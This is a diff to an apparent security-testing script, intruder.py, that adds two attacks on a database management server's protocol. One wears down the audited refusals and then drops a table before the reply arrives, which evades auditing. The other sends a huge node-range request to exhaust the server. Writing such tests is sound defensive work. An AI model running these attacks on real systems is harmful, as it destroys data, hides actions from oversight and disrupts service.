@@ -9,6 +9,8 @@ intruder.py hoard PORT DIR         unfinished frames of 62 MiB on eight links; p
 intruder.py leap PORT DIR          drives the epoch of a data node three million ahead
 intruder.py flood KIND PORT DIR    thousands of requests at once; prints 'closed' or 'open'
 intruder.py create PORT DIR        sends standard input as the definition of a table; prints the answer
+intruder.py sneak PORT DIR TABLE   uses up the refusals that are audited, drops the table and leaves before the answer
+intruder.py ranges PORT DIR        asks for the events of 29 million nodes; prints the answer
 """
 import contextlib
 import glob
@@ -110,6 +112,21 @@ def create(port, directory):
     with connect(port, directory) as s:
         definition = sys.stdin.buffer.read()
         s.sendall(b"ndb create table\nContent-Length: %d\n\n" % len(definition) + definition + b"\n")
+        print(s.recv(65536).decode())
+
+
+def sneak(port, directory, table):
+    with connect(port, directory) as s:
+        for _ in range(61):
+            s.sendall(b"start all\n\n")
+            s.recv(65536)
+        s.sendall(b"ndb drop table\nname: %s\n\n" % table.encode())
+
+
+def ranges(port, directory):
+    with connect(port, directory) as s:
+        line = b"nodes: " + b"50-255," * 70 + b"\n"
+        s.sendall(b"dump events\ntype: 81\n" + line + (b"+" + line) * 2000 + b"\n")
         print(s.recv(65536).decode())
 
 
